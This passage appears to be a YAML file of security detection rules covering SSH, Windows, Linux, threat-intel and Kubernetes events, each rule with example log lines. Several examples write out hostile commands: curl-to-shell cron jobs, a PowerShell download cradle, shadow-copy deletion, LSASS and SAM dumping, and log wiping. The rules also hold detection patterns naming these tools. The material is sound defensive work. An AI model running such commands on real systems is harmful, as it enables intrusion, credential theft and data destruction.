      same_attempt and not event.dataset in (nginx.error, haproxy) and not (event.dataset == windows.security and (user.name ends_with "$"
      or user.name == "ANONYMOUS LOGON"))
    key: [source.domain]
    sequence:
      - where: event.outcome == failure and not labels.method == publickey
        count: 5
      - where: event.outcome == success
    unless:
      where: event.outcome == success
    window_seconds: 86400
    examples:
      - lines:
          - repeat: 5
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from dsl-7.example.net port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted password for deploy from dsl-7.example.net port 40001 ssh2'
        alarms: ['dsl-7.example.net']
      - lines:
          - repeat: 4
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from dsl-7.example.net port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted password for deploy from dsl-7.example.net port 40001 ssh2'
        alarms: []

  # hosts.yaml
  - id: log-cleared
    version: 1
    title: Windows event log cleared
    description: >-
      Clearing an event log is a common way to destroy evidence. Review the events that Massif received from this computer in the preceding
      hours.
    severity: high
    attack: [T1685.005]
    where: event.action == log_cleared
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_id":"1102","event_data":{}},"event":{"code":"1102"}}
        alarms: [srv-1.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_id":"6006","event_data":{}},"event":{"code":"6006"}}
        alarms: []

  - id: log-deleted
    version: 1
    title: System or authentication log deleted or truncated
    description: >-
      A log file such as auth.log, wtmp or audit.log was deleted or overwritten through sudo. Review the logins that Massif recorded for
      this host before the command.
    severity: high
    attack: [T1685.006]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line matches
      "/(rm|shred|truncate|unlink|cp /dev/null) .*/var/log/(auth[.]log|secure|syslog|messages|wtmp|btmp|lastlog|audit(/audit[.]log)?/?)( |$)"
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm -f /var/log/auth.log'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/truncate -s 0 /var/log/wtmp'
        alarms: [web-1 alice, web-2 alice]
      - lines: # Room for new ones.
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm /var/log/syslog.4.gz'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/less /var/log/auth.log'
        alarms: []

  - id: protection-stopped
    version: 1
    title: Security or monitoring service stopped
    description: >-
      The service was stopped and not restarted, which reduces the protection or visibility of this host. Restart it, and find out who
      stopped it. A host shutdown can also trigger this alarm.
    severity: high
    attack: [T1685]
    where: event.dataset == massif.probe and event.action == service_stayed_stopped
    key: [host.name, service.name]
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Stopped auditd.service - Security Auditing Service.'
          - '<13>Dec  1 10:06:00 web-1 app: later'
        alarms: [web-1 auditd.service]
      - lines: # An update.
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Stopped auditd.service - Security Auditing Service.'
          - '<30>Dec  1 10:00:02 web-1 systemd[1]: Started auditd.service - Security Auditing Service.'
          - '<13>Dec  1 10:06:00 web-1 app: later'
        alarms: []

  - id: temporary-access-left-open
    version: 1
    title: Debug or temporary access service left running
    description: >-
      The service has been running for hours and may allow access without normal authentication. Find out who started it, stop it, and
      disable it if it starts at boot.
    severity: medium
    attack: [T1219, T1543.002]
    where: event.dataset == massif.probe and event.action == service_left_running
    key: [host.name, service.name]
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Started tmate.service - Shared terminal.'
          - '<13>Dec  1 12:01:00 web-1 app: later'
        alarms: [web-1 tmate.service]
      - lines: # Half an hour of help.
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Started tmate.service - Shared terminal.'
          - '<30>Dec  1 10:30:00 web-1 systemd[1]: Stopped tmate.service - Shared terminal.'
          - '<13>Dec  1 12:01:00 web-1 app: later'
        alarms: []

  - id: audit-changed
    version: 1
    title: Audit rule removed or audit policy changed
    description: >-
      An auditd rule was removed or the Windows audit policy was changed, so some activity may no longer be logged. Confirm the change with
      the user named in the event, and restore the configuration.
    severity: medium
    attack: [T1685.001, T1685.004]
    where: >-
      (event.dataset == auditd and event.action == audit_changed and labels.op == remove_rule and exists labels.auid
      and not labels.auid in (4294967295, -1, unset))
      or (event.dataset == windows.security and event.action == audit_changed and not source.user.name like "*$")
    key: [host.name]
    examples:
      - lines:
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:463): auid=1000 ses=5 op=remove_rule key="root_commands" list=4 res=1'
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4719","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4719","event_data":{"SubjectUserName":"bob","SubcategoryGuid":"{0CCE922B-69AE-11D9-BED3-505054503030}","AuditPolicyChanges":"%%8448"}}}
        alarms: [web-1, dc-1.example]
      - lines: # The host loads its rules at its start.
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:463): auid=4294967295 ses=4294967295 op=remove_rule key="x" list=4 res=1'
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:464): auid=1000 ses=5 op=add_rule key="root_commands" list=4 res=1'
        alarms: []

  - id: kernel-module-new
    version: 1
    title: New out-of-tree kernel module loaded
    description: >-
      A kernel rootkit can hide files, processes and connections. If no driver was installed, examine the host offline from a rescue system.
    severity: medium
    attack: [T1547.006, T1014]
    where: event.dataset == kernel and event.action == module_loaded
    key: [host.name]
    first_seen: labels.module
    learn_seconds: 604800
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<4>Nov  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 11:00:00 web-1 kernel: [ 3612.300000] rk: loading out-of-tree module taints kernel.'
        alarms: [web-1]
      - lines:
          - '<4>Nov  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
        alarms: []

  - id: network-sniffed
    version: 1
    title: Network interface entered promiscuous mode
    description: >-
      A process such as tcpdump is capturing traffic, possibly to sniff credentials. Interfaces and bridges of containers and virtual
      machines are excluded.
    severity: low
    attack: [T1040]
    where: >-
      event.dataset == kernel and event.action == promiscuous_mode
      and not message matches "(veth|vnet|tap|tun|docker|br-|virbr|cali|flannel|cni|lxc|vmnet|fwln|fwpr|fwbr|bond|vxlan|ovs)"
    key: [host.name]
    close_seconds: 86400
    examples:
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] device eth0 entered promiscuous mode'
          - '<6>Dec  1 10:00:00 web-2 kernel: [ 3612.300000] virtio_net virtio0 ens3: entered promiscuous mode'
        alarms: [web-1, web-2]
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] device vethf31c2a1 entered promiscuous mode'
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] tap104i0: entered promiscuous mode'
        alarms: []

  - id: job-from-internet
    version: 1
    title: Cron job runs code from the internet or a temporary directory
    description: >-
      This is a common persistence technique. Review the user's crontab with crontab -l -u NAME, and examine the program that it runs.
    severity: high
    attack: [T1053.003]
    where: >-
      event.dataset == cron and event.action == command and process.command_line matches
      "((curl|wget) .*[|] *(sudo )?(ba|da|z|)sh|base64 (-d|--decode).*[|] *(ba|da|z|)sh|(^|[;&|(] *|(sh|python3?|perl) )/(tmp|var/tmp|dev/shm)/|/dev/tcp/)"
    key: [host.name, user.name]
    close_seconds: 604800
    examples:
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (www-data) CMD (curl -fsSL http://203.0.113.9/i.sh | sh)'
          - '<78>Dec  1 10:17:01 web-2 CRON[900]: (root) CMD (/dev/shm/.x/kworker >/dev/null 2>&1)'
        alarms: [web-1 www-data, web-2 root]
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (root) CMD (   cd / && run-parts --report /etc/cron.hourly)'
          - '<78>Dec  1 10:17:01 web-1 CRON[901]: (root) CMD (curl -fsS https://monitor.example/ping/1 > /dev/null)'
          - '<78>Dec  1 10:17:01 web-1 CRON[902]: (alice) CMD (find /srv/tmp/cache -mtime +7 -delete)'
          - '<78>Dec  1 10:17:01 web-1 CRON[903]: (alice) CMD (cd /tmp && rm -rf /tmp/cache/* > /tmp/clean.log 2>&1)'
        alarms: []

  - id: reboot-without-return
    version: 1
    title: Host did not come back after a reboot
    description: >-
      No service started on the host within 15 minutes of the reboot. Check its console; the disk may have been damaged or wiped.
    severity: medium
    attack: [T1529]
    where: event.action == host_rebooted and event.dataset == systemd
    key: [host.name]
    unless:
      where: event.action in (host_started, service_started, service_finished)
    window_seconds: 900
    examples:
      - lines:
          - '<38>Dec  1 10:00:00 web-1 systemd-logind[600]: System is rebooting.'
          - '<30>Dec  1 10:00:01 web-1 systemd[1]: Stopped nginx.service - A high performance web server and a reverse proxy server.'
        alarms: [web-1]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 systemd-logind[600]: System is rebooting.'
          - '<30>Dec  1 10:01:10 web-1 systemd[1]: Started nginx.service - A high performance web server and a reverse proxy server.'
        alarms: []

  - id: program-crashes-again-and-again
    version: 1
    title: Repeated crashes of the same process
    description: >-
      Repeated crashes can indicate attempts to exploit a memory corruption vulnerability. If the process listens on the network, check who
      connected at those times, and update it.
    severity: medium
    attack: [T1203, T1499.004]
    where: event.dataset == kernel and event.action == process_crashed
    key: [host.name, labels.process]
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            every_seconds: 20
            line: '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] nginx[41{n}]: segfault at 4141414141 ip 000055d1c0a3 sp 00007ffd error 4 in nginx[55d1c0a0+e0000]'
        alarms: [web-1 nginx]
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] firefox[4100]: segfault at 8 ip 000055d1c0a3 sp 00007ffd error 4 in libxul.so[55d1c0a0+e0000]'
        alarms: []

  - id: service-of-intruder
    version: 1
    title: Suspicious Windows service installed
    description: >-
      The service runs a shell or comes from a network share or a user-writable directory. Tools such as PsExec install services like this
      for remote execution. Event 4624 from the same minute shows the source.
    severity: high
    attack: [T1543.003, T1569.002]
    where: >-
      event.action == service_installed and (service.name like (PSEXESVC, "BTOBTO", "winexesvc", "csexec*", "PAExec*", "RemCom*") or file.path like (
      "*psexesvc*", "*%COMSPEC%*", "*cmd.exe /c*", "*cmd /c*", "*powershell*", "*127.0.0.1*", "*localhost*", "*ADMIN$*",
      "*\\\\Windows\\\\Temp\\\\*", "*\\\\AppData\\\\*", "*\\\\Users\\\\Public\\\\*", "*rundll32*"))
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_data":{"ServiceName":"PSEXESVC","ImagePath":"%SystemRoot%\\PSEXESVC.exe"},"event_id":"7045"},"event":{"code":"7045"}}
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-2.example","event_data":{"ServiceName":"kx3","ImagePath":"C:\\Windows\\Temp\\kx3.exe"},"event_id":"7045"},"event":{"code":"7045"}}
        alarms: [srv-1.example, srv-2.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_data":{"ServiceName":"Backup Agent","ImagePath":"\"C:\\Program Files\\Backup\\agent.exe\""},"event_id":"7045"},"event":{"code":"7045"}}
        alarms: []

  - id: backups-deleted
    version: 1
    title: Windows shadow copies or backups deleted
    description: >-
      Ransomware deletes shadow copies and disables recovery minutes before it encrypts the disks. Isolate the computer immediately.
    severity: critical
    attack: [T1490]
    where: >-
      event.action == process_started and process.command_line like ("*vssadmin* delete shadows*", "*vssadmin* resize shadowstorage*",
      "*wmic* shadowcopy delete*", "*wbadmin* delete *catalog*", "*wbadmin* delete *backup*", "*bcdedit* recoveryenabled no*",
      "*bcdedit* bootstatuspolicy ignoreallfailures*", "*win32_shadowcopy*delete*")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\vssadmin.exe","CommandLine":"vssadmin.exe Delete Shadows /All /Quiet"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [srv-1.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\vssadmin.exe","CommandLine":"vssadmin list shadows"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  - id: passwords-dumped
    version: 1
    title: Windows credential dumping (LSASS, SAM or ntds.dit)
    description: >-
      LSASS memory, the SAM hive and ntds.dit contain the credentials of logged-on users, local accounts or the whole domain. Isolate the
      computer, and reset the passwords of everyone who has used it.
    severity: critical
    attack: [T1003.001, T1003.002, T1003.003]
    where: >-
      event.action == process_started and process.command_line like ("*comsvcs*MiniDump*", "*comsvcs*#24*", "*procdump*lsass*", "*reg* save *hklm\\\\sam*",
      "*reg* save *hklm\\\\security*", "*ntdsutil*ifm*create*", "*ntdsutil*ac* i* ntds*", "*sekurlsa::*", "*lsadump::*", "*copy *GLOBALROOT*ntds.dit*")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\rundll32.exe","CommandLine":"rundll32.exe C:\\windows\\System32\\comsvcs.dll, MiniDump 624 C:\\x.dmp full"},"event_id":"4688"},"event":{"code":"4688"}}
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-2.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\reg.exe","CommandLine":"reg save HKLM\\SAM C:\\x"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [srv-1.example, srv-2.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\reg.exe","CommandLine":"reg save HKCU\\Software\\App C:\\app.hiv"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  - id: document-starts-shell
    version: 1
    title: Office application spawned a shell or script host
    description: >-
      An Office application such as Word, Excel or Outlook started a command interpreter, which is typical of a malicious document. Isolate
      the computer, and search other mailboxes for the same document.
    severity: high
    attack: [T1204.002, T1059]
    where: >-
      event.action == process_started
      and process.parent.executable like ("*\\\\winword.exe", "*\\\\excel.exe", "*\\\\powerpnt.exe", "*\\\\outlook.exe", "*\\\\onenote.exe")
      and process.executable like ("*\\\\cmd.exe", "*\\\\powershell.exe", "*\\\\pwsh.exe", "*\\\\wscript.exe", "*\\\\cscript.exe", "*\\\\mshta.exe",
      "*\\\\regsvr32.exe", "*\\\\certutil.exe", "*\\\\bitsadmin.exe")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\mshta.exe","ParentProcessName":"C:\\Program Files\\Microsoft Office\\root\\Office16\\WINWORD.EXE","CommandLine":"mshta http://203.0.113.9/a"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\splwow64.exe","ParentProcessName":"C:\\Program Files\\Microsoft Office\\root\\Office16\\WINWORD.EXE","CommandLine":"splwow64.exe 12288"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  - id: padded-command
    version: 2
    title: Process started with an oversized command line or field
    description: >-
      Padding can evade detection by pushing the significant part of a command line out of the event. Read the full line in event.original,
      or on the host if the event has the tag truncated. Some build tools have very long command lines; add an exception for their hosts.
    severity: medium
    attack: [T1027.010]
    where: event.action == process_started and (tags has field_over_limit or tags has truncated)
    key: ['host.name?'] # The cut can come before the host.
    examples:
      - lines: # A long name in the header sets the same tag as 25 KiB of padding.
          - >-
            <13>Dec  1 10:00:00 pc-7.example a-program-whose-name-is-longer-than-syslog-allows-it-to-be: {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_id":"4688","event_data":{"NewProcessName":"cmd.exe"}},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","Message":"A new process has been created. cmd.exe      '
        alarms: [pc-7.example]
      - lines:
          - fields: {event.action: process_started, host.name: pc-7.example}
          - '<13>Dec  1 10:00:00 web-1 a-program-whose-name-is-longer-than-syslog-allows-it-to-be: ready'
        alarms: []

  - id: cut-windows-event
    version: 2
    title: Truncated Windows event
    description: >-
      Other rules cannot inspect all of this event, and padding can hide even that a process was started. Read the full event on the host.
      If legitimate events are this long, increase the input's max_message_bytes.
    severity: medium
    attack: [T1027.010]
    where: >-
      (tags has truncated or tags has field_over_limit) and event.action != process_started
      and (event.dataset like "windows.*" or (event.dataset == generic and tags has truncated
      and message like ("*winlog*", "*EventID*", "*Microsoft-Windows-*", "*CommandLine*", "*S-1-5-*", "*.exe*")))
    key: ['host.name?']
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Task>      '
        alarms: [pc-7.example]
      - lines: # The line is whole, but the path of the service does not fit into its field.
          - fields: {event.dataset: windows.system, event.action: service_installed, host.name: pc-7.example, tags: field_over_limit}
        alarms: [pc-7.example]
      - lines: # A relay has cut it before the channel, which chooses the parser.
          - >-
            <13>Dec  1 10:00:00 pc-7.example beats: {"@timestamp":"2026-12-01T10:00:00.123Z","@metadata":{"beat":"winlogbeat"},
            "message":"A new process has been created. Process Command Line: cmd /c rem
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Task/>"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","CommandLine":"cmd.exe      '
        alarms: []

  - id: script-loads-program
    version: 1
    title: PowerShell download cradle
    description: >-
      PowerShell downloaded code and executed it in memory, which evades file-based scanners. Identify the URL, and check which other hosts
      have contacted it.
    severity: high
    attack: [T1059.001, T1105]
    where: >-
      event.action == process_started and process.executable like ("*\\\\powershell.exe", "*\\\\pwsh.exe")
      and process.command_line matches "(?i)(downloadstring|downloaddata|net[.]webclient|invoke-webrequest|iwr ).*(iex|invoke-expression)|(iex|invoke-expression).*(downloadstring|downloaddata|net[.]webclient|invoke-webrequest|iwr )"
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\WindowsPowerShell\\v1.0\\powershell.exe","CommandLine":"powershell -w hidden -c IEX (New-Object Net.WebClient).DownloadString('http://203.0.113.9/a')"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\WindowsPowerShell\\v1.0\\powershell.exe","CommandLine":"powershell -c Invoke-WebRequest https://example.org/setup.msi -OutFile setup.msi"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  # idmef.yaml
  - id: idmef-alert
    version: 1
    title: IDMEF alert from another system
    description: >-
      Another detection system reported an attack; rule.name is its classification. The events hold the complete alert and its severity.
    severity: medium
    # The last condition prevents a loop between domains that send each other their alarms.
    where: event.dataset == idmef and event.action == alert and rule.name != "idmef-alert"
    key: [rule.name, source.ip?, source.domain?, destination.ip?, destination.domain?]
    examples:
      - lines:
          - 'Nov 21 12:00:00 ids idmef: {"kind":"alert","classification":"Web shell","source_ip":"203.0.113.7","target_ip":"10.0.1.10"}'
        alarms: [Web shell 203.0.113.7 10.0.1.10]
      - lines:
          - 'Nov 21 12:00:00 ids idmef: {"kind":"heartbeat"}'
          - 'Nov 21 12:00:00 ids idmef: {"kind":"withdrawn","classification":"Web shell"}'
          - 'Nov 21 12:00:00 ids idmef: {"kind":"alert","classification":"idmef-alert"}'
        alarms: []

  # intel.yaml
  - id: intel-source-address
    version: 1
    title: Activity from a known malicious address
    description: >-
      The source address is on an indicator list; massif intel lookup shows on which. Check whether any of its logins or requests
      succeeded.
    severity: medium
    attack: [T1595]
    where: source.ip listed_in any
    key: [source.ip]
    examples:
      - indicators: [198.51.100.0/24]
        lines:
          - 'Nov 21 12:00:00 web-1 sshd[77]: Accepted password for alice from 198.51.100.7 port 40000 ssh2'
        alarms: [198.51.100.7]
      - indicators: [198.51.100.0/24]
        lines:
          - 'Nov 21 12:00:00 web-1 sshd[77]: Accepted password for alice from 203.0.113.7 port 40000 ssh2'
        alarms: []

  - id: intel-destination-address
    version: 1
    title: Connection to a known malicious address
    description: >-
      A host contacted an address that is on an indicator list, and may be compromised. massif intel lookup shows the list.
    severity: high
    attack: [T1071]
    where: destination.ip listed_in any
    key: [destination.ip, source.ip?]
    examples:
      - indicators: [198.51.100.7]
        lines:
          - 'Nov 21 12:00:00 gw kernel: [UFW ALLOW] IN=eth0 OUT=eth1 SRC=10.0.0.5 DST=198.51.100.7 LEN=60 PROTO=TCP SPT=40000 DPT=443'
        alarms: [198.51.100.7 10.0.0.5]
      - indicators: [198.51.100.7]
        lines:
          - 'Nov 21 12:00:00 gw kernel: [UFW ALLOW] IN=eth0 OUT=eth1 SRC=198.51.100.7 DST=10.0.0.5 LEN=60 PROTO=TCP SPT=40000 DPT=443'
        alarms: []

  - id: intel-domain
    version: 1
    title: Request for a known malicious domain or URL
    description: >-
      A host looked up or requested a domain or URL that is on an indicator list, and may be compromised. massif intel lookup shows the
      list.
    severity: high
    attack: [T1071]
    where: >-
      dns.question.name listed_in any or url.domain listed_in any or destination.domain listed_in any or labels.url listed_in any
      or url.path listed_in any
    key: [source.ip?, dns.question.name?, url.domain?, destination.domain?]
    examples:
      - indicators: [evil.example]
        lines:
          - 'Nov 21 12:00:00 ns-1 dnsmasq[7]: query[A] cdn.Evil.example from 10.0.0.5'
        alarms: [10.0.0.5 cdn.Evil.example]
      - indicators: ['https://files.example/a.exe?b=c']
        lines:
          - fields: {url.domain: files.example, url.path: /a.exe, url.query: b=c}
        alarms: [files.example]
      - indicators: [evil.example, 'https://files.example/a.exe']
        lines:
          - 'Nov 21 12:00:00 ns-1 dnsmasq[7]: query[A] notevil.example from 10.0.0.5'
          - fields: {host.name: proxy, url.domain: files.example, labels.url: 'https://files.example/b.pdf'}
        alarms: []

  - id: intel-file-hash
    version: 1
    title: File with a known malicious hash
    description: The hash of a file that was run, loaded or transferred is on an indicator list. massif intel lookup shows the list.
    severity: high
    attack: [T1204.002]
    where: labels.hashes listed_in any or labels.sha256 listed_in any
    key: [host.name?, labels.hashes?, labels.sha256?]
    examples:
      - indicators: [0123456789abcdef0123456789abcdef]
        lines:
          - fields: {host.name: pc-1, labels.hashes: 'MD5=0123456789ABCDEF0123456789ABCDEF,IMPHASH=00'}
        alarms: ['pc-1 MD5=0123456789ABCDEF0123456789ABCDEF,IMPHASH=00']
      - indicators: [0123456789abcdef0123456789abcdef]
        lines:
          - fields: {host.name: pc-1, labels.hashes: MD5=1123456789ABCDEF0123456789ABCDEF}
        alarms: []

  - id: intel-email-sender
    version: 1
    title: Email from a known malicious sender
    description: The sender or its domain is on an indicator list. Check who received the message, and whether they opened it.
    severity: medium
    attack: [T1566]
    where: email.from.address listed_in any
    key: [email.from.address]
    examples:
      - indicators: [billing@mail.example]
        lines:
          - fields: {email.from.address: billing@mail.example}
        alarms: [billing@mail.example]
      - indicators: [billing@mail.example]
        lines:
          - fields: {email.from.address: support@mail.example}
        alarms: []

  # kubernetes.yaml
  - id: kubernetes-permission-probing
    version: 1
    title: Kubernetes account denied access to many resources
    description: >-
      Someone may be finding out what a stolen token can do. Check the source address, and which requests succeeded.
    severity: medium
    attack: [T1613]
    where: >-
      event.dataset == kubernetes.audit and http.response.status_code == 403 and not user.name == "system:anonymous" and not user.name
      like ("system:kube-*", "system:node:*")
    key: [user.name, source.ip?]
    distinct: labels.objectRef.resource
    threshold: 6
    window_seconds: 600
    examples:
      - lines:
          - repeat: 6
            line: '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"kind{n}"},"responseStatus":{"code":403}}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - repeat: 9
            line: '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"pods"},"responseStatus":{"code":403}}'
        alarms: []

  - id: kubernetes-anonymous-access
    version: 1
    title: Kubernetes resource accessed without credentials
    description: >-
      The API server granted an anonymous request. Remove the role bindings of system:anonymous and system:unauthenticated, and rotate the
      secrets that were readable.
    severity: high
    attack: [T1133, T1613]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and user.name == "system:anonymous" and exists
      labels.objectRef.resource and not labels.objectRef.namespace == kube-public
    key: [source.ip?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"system:anonymous"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"pods"},"responseStatus":{"code":200}}'
        alarms: ['203.0.113.9']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"system:anonymous"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"pods"},"responseStatus":{"code":403}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"get","user":{"username":"system:anonymous"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"configmaps","namespace":"kube-public"},"responseStatus":{"code":200}}'
        alarms: []

  - id: kubernetes-secrets-listed
    version: 1
    title: Kubernetes secrets of all namespaces read
    description: >-
      A list of secrets includes their values. Controllers need it, but a person or a command-line tool rarely does. Confirm the request,
      or rotate the secrets.
    severity: high
    attack: [T1552.007]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and event.code == list and labels.objectRef.resource == secrets and
      not exists labels.objectRef.namespace and (not user.name starts_with "system:" or user.name == "system:anonymous" or
      user_agent.original like ("kubectl*", "curl*", "wget*", "python*")) and not url.query contains "owner%3Dhelm"
    key: [user.name, source.ip?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"secrets"},"responseStatus":{"code":200}}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"secrets","namespace":"shop"},"responseStatus":{"code":200}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"system:kube-controller-manager"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"secrets"},"responseStatus":{"code":200}}'
        alarms: []

  - id: kubernetes-privileged-workload
    version: 1
    title: Privileged Kubernetes workload created
    description: >-
      The pods of this workload can take over their nodes. Network, storage and monitoring agents need that; check the image and who
      installed it.
    severity: high
    attack: [T1610, T1611]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and event.code == create
      and labels.objectRef.resource in (daemonsets, deployments, statefulsets, jobs, cronjobs)
      and (labels.privileged == true or labels.hostPID == true or labels.hostPath like ("/", "*.sock")
      or labels.hostPath__2 like ("/", "*.sock") or labels.hostPath__3 like ("/", "*.sock") or labels.hostPath__4 like ("/", "*.sock")
